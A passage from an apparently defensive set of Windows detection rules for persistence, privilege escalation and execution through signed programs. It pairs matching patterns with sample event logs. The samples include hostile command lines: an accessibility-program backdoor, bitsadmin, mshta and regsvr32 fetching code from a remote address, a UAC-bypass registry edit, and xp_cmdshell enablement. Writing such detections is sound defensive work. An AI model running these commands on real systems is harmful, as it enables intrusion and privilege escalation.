            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c copy cmd.exe C:\\Windows\\System32\\sethc.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\sethc.exe", "CommandLine":"sethc.exe 211"}
        alarms: []

  - id: win-logon-screen-shell
    version: 1
    title: Shell opened from the logon screen
    description: >-
      An accessibility program turned out to be a shell, which gives SYSTEM rights without a password. Isolate the computer, and review
      its Remote Desktop connections.
    severity: critical
    attack: [T1546.008]
    where: >-
      event.action == process_started and (process.executable like ("*\\sethc.exe", "*\\utilman.exe", "*\\osk.exe", "*\\magnify.exe",
      "*\\narrator.exe", "*\\displayswitch.exe", "*\\atbroker.exe") and labels.original_file_name like ("cmd.exe", "powershell.exe",
      "taskmgr.exe", "explorer.exe") or process.parent.executable like ("*\\winlogon.exe", "*\\utilman.exe", "*\\atbroker.exe") and
      process.executable like ("*\\cmd.exe", "*\\powershell.exe", "*\\taskmgr.exe") and process.command_line like ("*sethc.exe*",
      "*utilman.exe*", "*osk.exe*", "*magnify.exe*", "*narrator.exe*", "*displayswitch.exe*") or process.parent.executable like
      ("*\\sethc.exe", "*\\utilman.exe", "*\\osk.exe", "*\\magnify.exe", "*\\narrator.exe", "*\\displayswitch.exe") and process.executable
      like ("*\\cmd.exe", "*\\powershell.exe", "*\\whoami.exe", "*\\net.exe"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":1, "Channel":"Microsoft-Windows-Sysmon/Operational", "User":"ann",
            "Image":"C:\\Windows\\System32\\sethc.exe", "CommandLine":"sethc.exe 211", "OriginalFileName":"Cmd.Exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":1, "Channel":"Microsoft-Windows-Sysmon/Operational", "User":"ann",
            "Image":"C:\\Windows\\System32\\sethc.exe", "CommandLine":"sethc.exe 211", "OriginalFileName":"sethc.exe"}
        alarms: []

  - id: win-wmi-subscription-by-command
    version: 1
    title: WMI event subscription created or triggered
    description: >-
      A permanent subscription runs a command or script as SYSTEM whenever its event occurs, and leaves no file. List the consumers in
      root\subscription, and delete unknown ones.
    severity: high
    attack: [T1546.003]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*CommandLineEventConsumer*",
      "*ActiveScriptEventConsumer*", "*__FilterToConsumerBinding*", "*__EventFilter*") and process.command_line like ("* create*",
      "*Set-WmiInstance*", "*New-CimInstance*", "*.Put(*") or process.executable like "*\\scrcons.exe" or process.parent.executable like
      "*\\scrcons.exe" or (process.executable like "*\\mofcomp.exe" or labels.original_file_name like "mofcomp.exe") and
      process.command_line like ("*\\Users\\Public\\\\*", "*\\Temp\\\\*", "*\\AppData\\\\*", "*\\PerfLogs\\\\*", "*\\Downloads\\\\*",
      "*$Recycle.Bin*", "*%temp%*", "*%tmp%*", "*%appdata%*", "*%public%*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wmic.exe", "CommandLine":"wmic path CommandLineEventConsumer create Name=a"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wmic.exe", "CommandLine":"wmic path CommandLineEventConsumer get Name"}
        alarms: []

  - id: win-bits-job-by-command
    version: 1
    title: BITS job used to transfer a file or run a command
    description: >-
      The background transfer service downloads files, and can run a command afterward, on behalf of a trusted process. Check the address
      and the file, and list the jobs with bitsadmin /list /allusers.
    severity: medium
    attack: [T1197, T1105]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\bitsadmin.exe" or
      labels.original_file_name like "bitsadmin.exe") and process.command_line like ("*/transfer*", "*-transfer*", "*/addfile*",
      "*-addfile*", "*/setnotifycmdline*", "*-setnotifycmdline*", "*/create*", "*-create*", "*/upload*", "*-upload*") or
      process.command_line like ("*bitsadmin /transfer*", "*Start-BitsTransfer *", "*(Start-BitsTransfer)*",
      "*desktopimgdownldr*/lockscreenurl:*") or labels.parent_command_line like "*svchost* -s BITS*" and not process.executable like
      "*\\werfault.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\bitsadmin.exe", "CommandLine":"bitsadmin /transfer a http://203.0.113.9/a C:\\a.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\bitsadmin.exe", "CommandLine":"bitsadmin /list"}
        alarms: []

  - id: win-server-module-installed
    version: 1
    title: Module added to IIS or Exchange
    description: >-
      A module or transport agent sees every request or message, which makes it a durable backdoor. Check the signature of its library.
    severity: medium
    attack: [T1505.004, T1505.002]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\appcmd.exe" or
      labels.original_file_name like "appcmd.exe") and process.command_line like ("* install module*", "* add module*") or
      process.command_line like ("*New-WebGlobalModule *", "*New-WebGlobalModule)*", "*New-WebManagedModule *", "*New-WebManagedModule)*",
      "*Install-TransportAgent*")) and not process.parent.executable like ("*\\msiexec.exe", "*\\iissetup.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\appcmd.exe", "CommandLine":"appcmd install module /name:a /image:C:\\a.dll"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\appcmd.exe", "CommandLine":"appcmd list module"}
        alarms: []

  - id: win-database-opened-by-command
    version: 1
    title: SQL Server opened up from the command line
    description: >-
      The command enables shell access, grants the sysadmin role, or starts the server in the mode that admits any local administrator.
      Confirm it with the owner of the database.
    severity: medium
    attack: [T1505.001, T1098]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*sqlcmd*", "*osql*",
      "*Invoke-Sqlcmd*") and process.command_line like ("*xp_cmdshell*", "*sp_addsrvrolemember*", "*ROLE sysadmin ADD*",
      "*Ole Automation Procedures*", "*sp_procoption*") or (process.executable like ("*\\net.exe", "*\\net1.exe", "*\\sc.exe") or
      labels.original_file_name like ("net.exe", "net1.exe", "sc.exe")) and process.command_line like ("* start MSSQL* /m*",
      "* start MSSQL* -m*") or (process.executable like "*\\sqlservr.exe" or labels.original_file_name like "sqlservr.exe") and
      process.command_line like "* -m*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\sqlcmd.exe", "CommandLine":"sqlcmd -Q \"sp_configure xp_cmdshell, 1\""}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\sqlcmd.exe", "CommandLine":"sqlcmd -Q \"select 1\""}
        alarms: []

  # Privilege escalation

  - id: win-uac-bypass
    version: 1
    title: Program that elevates itself started a shell
    description: >-
      Some Windows programs get administrator rights without a prompt, and can be tricked into starting something else. Examine the child
      process and what the account ran just before.
    severity: high
    attack: [T1548.002]
    where: >-
      event.action == process_started and (process.parent.executable like ("*\\fodhelper.exe", "*\\computerdefaults.exe",
      "*\\eventvwr.exe", "*\\sdclt.exe", "*\\wsreset.exe", "*\\slui.exe", "*\\changepk.exe", "*\\compmgmtlauncher.exe", "*\\sysprep.exe",
      "*\\cliconfg.exe", "*\\pkgmgr.exe", "*\\dccw.exe", "*\\msconfig.exe", "*\\systempropertiesadvanced.exe", "*\\winsat.exe",
      "*\\wusa.exe", "*\\migwiz.exe", "*\\mcx2prov.exe", "*\\iscsicpl.exe", "*\\perfmon.exe", "*\\netplwiz.exe", "*\\ieinstal.exe",
      "*\\clipup.exe") and (process.executable like ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe",
      "*\\mshta.exe", "*\\regsvr32.exe", "*\\regedit.exe") or process.executable like ("*:\\Users\\\\*", "*\\Temp\\\\*")) or
      process.parent.executable like ("*\\control.exe", "*\\dism.exe") and process.executable like ("*\\cmd.exe", "*\\powershell.exe") or
      process.executable like ("*:\\Windows \\\\*", "*:\\Users\\\\*\\System32\\\\*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "ParentProcessName":"C:\\Windows\\System32\\fodhelper.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\mmc.exe", "ParentProcessName":"C:\\Windows\\System32\\eventvwr.exe"}
        alarms: []

  - id: win-uac-bypass-through-com
    version: 1
    title: Elevated COM object or task started a shell
    description: >-
      A COM server or maintenance task that Windows elevates without a prompt started a command. Examine the child process and what the
      account ran just before.
    severity: high
    attack: [T1548.002, T1559.001]
    where: >-
      event.action == process_started and (process.parent.executable like "*\\dllhost.exe" and (process.executable like ("*\\cmd.exe",
      "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe") or labels.parent_command_line like
      ("*3E5FC7F9-9A51-4367-9063-A120244FBEC7*", "*D2E7041B-2927-42fb-8E9F-7CE93B6DC937*")) and not process.executable like
      "*\\werfault.exe" or process.command_line like "*\\system32\\cleanmgr.exe /autoclean*" and not process.executable like
      "*\\cleanmgr.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "ParentProcessName":"C:\\Windows\\System32\\dllhost.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\dllhost.exe", "ParentProcessName":"C:\\Windows\\System32\\svchost.exe"}
        alarms: []

  - id: win-uac-weakened
    version: 1
    title: User Account Control weakened or prepared for a bypass
    description: >-
      The command turns off the elevation prompt, or plants a handler that a self-elevating program will run. Undo the change, and check
      what was started next.
    severity: high
    attack: [T1548.002, T1112]
    where: >-
      event.action in (process_started, script_run, command_called) and (((process.executable like "*\\reg.exe" or
      labels.original_file_name like "reg.exe") and process.command_line like ("* add *", "* import *") or process.command_line like
      ("*reg add *", "*reg.exe add *", "*Set-ItemProperty*", "*New-ItemProperty*", "*.SetValue(*")) and process.command_line like
      ("*\\Classes\\ms-settings\\\\*", "*\\Classes\\mscfile\\\\*", "*\\Classes\\exefile\\\\*", "*\\Classes\\Folder\\\\*",
      "*\\Classes\\Launcher.SystemSettings\\\\*", "*DelegateExecute*", "*\\Environment* windir*", "*EnableLUA* 0*",
      "*ConsentPromptBehaviorAdmin* 0*", "*LocalAccountTokenFilterPolicy* 1*") or (process.executable like "*\\wusa.exe" or
      labels.original_file_name like "wusa.exe") and process.command_line like ("*/extract:*\\Windows*", "*\\AppData\\\\*/quiet*",
      "*/quiet *\\AppData\\\\*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe",
            "CommandLine":"reg add HKCU\\Software\\Classes\\ms-settings\\shell\\open\\command /d cmd"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe", "CommandLine":"reg add HKCU\\Software\\Classes\\.txt /d txtfile"}
        alarms: []

  - id: win-pipe-impersonation
    version: 1
    title: Command wrote to a named pipe to hand over its token
    description: >-
      A service that echoes into a pipe lets the owner of the pipe become SYSTEM. Isolate the computer, and find the process that created
      the service.
    severity: high
    attack: [T1134.001]
    where: >-
      event.action == process_started and ((process.executable like "*\\cmd.exe" or labels.original_file_name like "cmd.exe") and
      process.command_line like "*echo *>*\\\\\\\\.\\pipe\\\\*" or event.action == process_started and (process.executable like
      "*\\rundll32.exe" or labels.original_file_name like "rundll32.exe") and process.command_line like "*.dll,a /p:*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c echo a > \\\\.\\pipe\\a"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c echo a > C:\\a.txt"}
        alarms: []

  - id: win-service-account-becomes-system
    version: 1
    title: Service account or user started a shell as SYSTEM
    description: >-
      A process of a restricted account created one that runs as SYSTEM, so it has stolen a token. Isolate the computer, and find out how
      the parent process was reached.
    severity: high
    attack: [T1134.001, T1134.002]
    where: >-
      event.action == process_started and process.executable like ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe",
      "*\\cscript.exe", "*\\mshta.exe", "*\\whoami.exe") and (user.name like "*\\SYSTEM" and labels.parent_user like
      ("*\\NETWORK SERVICE", "*\\LOCAL SERVICE", "IIS APPPOOL*", "NT SERVICE*") or labels.target_sid == S-1-5-18 and exists
      labels.subject_sid and labels.subject_sid != S-1-5-18)
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserSid":"S-1-5-20", "TargetUserSid":"S-1-5-18",
            "TargetUserName":"PC-7$", "NewProcessName":"C:\\Windows\\System32\\cmd.exe"}
        alarms: [pc-7.example PC-7$]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c hostname"}
        alarms: []

  - id: win-system-checks-identity
    version: 1
    title: whoami run as SYSTEM
    description: >-
      Services know who they are, but an intruder checks whether an escalation has worked. Follow the parent processes back to their
      origin.
    severity: medium
    attack: [T1033, T1134]
    where: >-
      event.action == process_started and (process.executable like "*\\whoami.exe" or labels.original_file_name like "whoami.exe") and
      (user.name like ("*SYSTEM", "*$") or labels.integrity_level == System)
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"PC-7$",
            "NewProcessName":"C:\\Windows\\System32\\whoami.exe"}
        alarms: [pc-7.example PC-7$]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\whoami.exe", "CommandLine":"whoami"}
        alarms: []

  - id: win-run-as-other-account
    version: 1
    title: Program run with stored or network-only credentials
    description: >-
      The program acts as another account, which is also how stolen passwords are tried out. Check whether this user may use that account.
    severity: low
    attack: [T1134.002, T1078]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\runas.exe" or
      labels.original_file_name like "runas.exe") and process.command_line like ("*/netonly*", "*-netonly*", "*/savecred*", "*-savecred*",
      "*/user:*", "*-user:*") or process.command_line like "*Start-Process * -Credential *" or process.command_line like "*psexec*" and
      process.command_line like ("* /s *", "* -s *"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\runas.exe", "CommandLine":"runas /netonly /user:bob cmd"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\runas.exe", "CommandLine":"runas /showtrustlevels"}
        alarms: []

  - id: win-escalation-paths-searched
    version: 1
    title: Search for ways to gain administrator rights
    description: >-
      The command looks for writable services, unquoted paths or installers that always elevate. Ask the user, and fix what the search
      would find.
    severity: medium
    attack: [T1082, T1012, T1574]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*AlwaysInstallElevated*",
      "*service get *pathname*findstr*", "*Invoke-AllChecks*", "*Invoke-PrivescCheck*", "*Get-ModifiableService*", "*Get-ModifiablePath*",
      "*Get-UnquotedService*") or (process.executable like ("*\\accesschk.exe", "*\\accesschk64.exe", "*\\winpeas*.exe",
      "*\\seatbelt.exe", "*\\sharpup.exe") or labels.original_file_name like ("accesschk.exe", "accesschk64.exe", "winpeas*.exe",
      "seatbelt.exe", "sharpup.exe")))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe",
            "CommandLine":"reg query HKLM\\Software\\Policies\\Microsoft\\Windows\\Installer /v AlwaysInstallElevated"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe", "CommandLine":"reg query HKLM\\Software\\Policies"}
        alarms: []

  - id: win-interactive-system-shell
    version: 1
    title: Interactive shell running as SYSTEM
    description: >-
      A shell without a command waits for someone to type, and nobody logs on as SYSTEM. Unless an administrator opened it, find out how
      the parent process got these rights.
    severity: medium
    attack: [T1134.002, T1068, T1059.003]
    where: >-
      event.action == process_started and process.executable like ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe") and
      process.command_line like ("*cmd", "*cmd ", "*cmd\"", "*cmd\" ", "*cmd.exe", "*cmd.exe ", "*cmd.exe\"", "*cmd.exe\" ",
      "*powershell", "*powershell ", "*powershell\"", "*powershell\" ", "*powershell.exe", "*powershell.exe ", "*powershell.exe\"",
      "*powershell.exe\" ") and not process.command_line like ("* /*", "* -*") and (user.name like ("*SYSTEM", "*$") or
      labels.integrity_level == System or process.parent.executable like ("*\\winlogon.exe", "*\\svchost.exe")) and not
      process.parent.executable like ("*:\\Program Files*", "*:\\WindowsAzure\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"PC-7$",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd.exe"}
        alarms: [pc-7.example PC-7$]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd.exe"}
        alarms: []

  - id: win-console-starts-shell
    version: 1
    title: Management console or Task Manager started a shell
    description: >-
      Both get administrator rights without a prompt, and pass them on to whatever a hijacked setting or snap-in starts. Ask the user
      whether this was intended.
    severity: low
    attack: [T1548.002, T1218.014]
    where: >-
      event.action == process_started and process.parent.executable like ("*\\mmc.exe", "*\\taskmgr.exe") and (process.executable like
      ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe") or process.executable like
      ("*\\Temp\\\\*", "*\\Users\\Public\\\\*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "ParentProcessName":"C:\\Windows\\System32\\mmc.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\mmc.exe", "ParentProcessName":"C:\\Windows\\System32\\cmd.exe"}
        alarms: []

  - id: win-service-from-writable-folder
    version: 1
    title: Service program started from a writable folder or a cut path
    description: >-
      Whoever can write to the folder, or to the start of an unquoted path, runs code as the service. Check the file and the path of the
      service.
    severity: medium
    attack: [T1543.003, T1574.009]
    where: >-
      event.action == process_started and process.parent.executable like "*\\services.exe" and process.executable like ("*:\\Users\\\\*",
      "*\\Temp\\\\*", "?:\\Program.exe", "*\\Program Files\\Common.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann", "NewProcessName":"C:\\Program.exe",
            "ParentProcessName":"C:\\Windows\\System32\\services.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Programs\\App\\service.exe", "ParentProcessName":"C:\\Windows\\System32\\services.exe"}
        alarms: []

  # Stealth

  - id: win-mshta-runs-code
    version: 1
    title: mshta ran remote or inline code
    description: >-
      This signed program runs scripts outside the sandbox of a browser. Fetch nothing from the address yourself, block it, and check the
      processes that followed.
    severity: high
    attack: [T1218.005, T1059.005]
    where: >-
      event.action == process_started and (process.executable like "*\\mshta.exe" or labels.original_file_name like "mshta.exe") and
      process.command_line like ("*http*", "*script:*", "*about:*", "* \\\\\\\\*", "*\\Users\\Public\\\\*", "*\\Temp\\\\*",
      "*\\AppData\\\\*", "*\\PerfLogs\\\\*", "*\\Downloads\\\\*", "*$Recycle.Bin*", "*%temp%*", "*%tmp%*", "*%appdata%*", "*%public%*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\mshta.exe", "CommandLine":"mshta http://203.0.113.9/a.hta"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\mshta.exe", "CommandLine":"mshta C:\\Programs\\App\\menu.hta"}
        alarms: []

  - id: win-regsvr32-runs-code
    version: 1
    title: regsvr32 loaded a scriptlet or a disguised library
    description: >-
      This signed program can run a script from the network, or a library with another extension. Examine the file, and the parent
      process.
    severity: high
    attack: [T1218.010, T1059.007]
    where: >-
      event.action == process_started and (process.command_line like ("* /i:http*", "* -i:http*", "* /i:ftp*", "* -i:ftp*") or
      (process.executable like "*\\regsvr32.exe" or labels.original_file_name like "regsvr32.exe") and process.command_line like
      ("*scrobj*", "* \\\\\\\\*", "*i:\\\\\\\\*", "*.sct*", "*.jpg*", "*.png*", "*.gif*", "*.txt*", "*.dat*", "*.tmp*",
      "*\\Users\\Public\\\\*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\regsvr32.exe", "CommandLine":"regsvr32 /s /i:http://203.0.113.9/a scrobj.dll"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\regsvr32.exe", "CommandLine":"regsvr32 /s C:\\Programs\\App\\a.dll"}
        alarms: []

  - id: win-rundll32-runs-code
    version: 1
    title: rundll32 ran a script or launched another program
    description: >-
      A function of a Windows library was used to start code under a trusted name. Check the file or address in the command line.
    severity: medium
    attack: [T1218.011]
    where: >-
      event.action == process_started and (process.executable like "*\\rundll32.exe" or labels.original_file_name like "rundll32.exe") and
      (process.command_line like ("*script:*", "*RunHTMLApplication*", "*LaunchINFSection*", "*RegisterOCX*", "*RouteTheCall*",
      "*pcwutl*LaunchApplication*", "*ShellExec_RunDLL*", "*ieframe*OpenURL*", "*shdocvw*OpenURL*", "*url*OpenURL*", "* -sta *",
      "* /sta *") or process.command_line like ("*FileProtocolHandler*", "*InstallHinfSection*") and process.command_line like ("*.exe",
      "*.hta*", "*file:*", "*:\\Users\\\\*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\rundll32.exe", "CommandLine":"rundll32 zipfldr.dll,RouteTheCall a.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\rundll32.exe", "CommandLine":"rundll32 shell32.dll,Control_RunDLL desk.cpl"}
        alarms: []

  - id: win-library-from-writable-folder
    version: 1
    title: Library run from a temporary folder or a share
    description: >-
      rundll32 or the Control Panel loaded code from a place where downloads and dropped files land. Check the signature and the origin of
      the library.
    severity: medium
    attack: [T1218.011, T1218.002]
    where: >-
      event.action == process_started and (process.executable like ("*\\rundll32.exe", "*\\control.exe") or labels.original_file_name like
      ("rundll32.exe", "control.exe")) and process.command_line like ("*\\Users\\Public\\\\*", "*\\Temp\\\\*", "*\\AppData\\Roaming\\\\*",
      "*\\Downloads\\\\*", "*\\Desktop\\\\*.dll*", "*\\Desktop\\\\*.cpl*", "*\\PerfLogs\\\\*", "* \\\\\\\\*.dll*", "*,#*") and not
      process.command_line like ("*zzzzInvokeManagedCustomAction*", "*PhotoViewer.dll*", "*OpenAs_RunDLL*", "*EDGEHTML.dll*", "*shimgvw*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\rundll32.exe", "CommandLine":"rundll32 C:\\Users\\Public\\a.dll,Start"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\rundll32.exe", "CommandLine":"rundll32 printui.dll,PrintUIEntry /s"}
        alarms: []

  - id: win-host-process-without-arguments
    version: 1
    title: Host process started without arguments
    description: >-
      These programs do nothing without arguments, so they are started only to receive injected code. Examine the parent, and the
      connections of the new process.
    severity: medium
    attack: [T1055.012]
    where: >-
      event.action == process_started and process.executable like ("*\\rundll32.exe", "*\\regsvr32.exe", "*\\dllhost.exe",
      "*\\svchost.exe", "*\\werfault.exe", "*\\regasm.exe", "*\\regsvcs.exe") and process.command_line like ("*rundll32.exe",
      "*rundll32.exe\"", "*regsvr32.exe", "*regsvr32.exe\"", "*dllhost.exe", "*dllhost.exe\"", "*svchost.exe", "*svchost.exe\"",
      "*werfault.exe", "*werfault.exe\"", "*regasm.exe", "*regasm.exe\"", "*regsvcs.exe", "*regsvcs.exe\"")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\rundll32.exe", "CommandLine":"rundll32.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\rundll32.exe", "CommandLine":"rundll32.exe a.dll,Start"}
        alarms: []

  - id: win-dotnet-proxy
    version: 1
    title: .NET tool used to run code
    description: >-
      InstallUtil, RegAsm, MSBuild and similar signed tools run code from the files that they are given. Unless this is a developer or an
      installer, examine that file.
    severity: medium
    attack: [T1218.004, T1218.009, T1127.001]
    where: >-
      event.action == process_started and ((process.executable like "*\\installutil.exe" or labels.original_file_name like
      "installutil.exe") and process.command_line like ("*/logtoconsole=false*", "*-logtoconsole=false*") and process.command_line like
      ("* /u*", "* -u*") or (process.executable like ("*\\installutil.exe", "*\\regasm.exe", "*\\regsvcs.exe", "*\\msbuild.exe") or
      labels.original_file_name like ("installutil.exe", "regasm.exe", "regsvcs.exe", "msbuild.exe")) and process.command_line like
      ("*\\Users\\Public\\\\*", "*\\Temp\\\\*", "*\\AppData\\\\*", "*\\PerfLogs\\\\*", "*\\Downloads\\\\*", "*$Recycle.Bin*", "*%temp%*",
      "*%tmp%*", "*%appdata%*", "*%public%*", "*\\Windows\\Tasks\\\\*") or (process.executable like "*\\msbuild.exe" or
      labels.original_file_name like "msbuild.exe") and process.command_line like ("*.xml", "*.txt") or (process.executable like
      "*\\microsoft.workflow.compiler" or labels.original_file_name like "microsoft.workflow.compiler") or (process.executable like
      ("*\\csc.exe", "*\\vbc.exe", "*\\jsc.exe") or labels.original_file_name like ("csc.exe", "vbc.exe", "jsc.exe")) and
      process.parent.executable like ("*\\wscript.exe", "*\\cscript.exe", "*\\mshta.exe", "*\\winword.exe", "*\\excel.exe")) and not
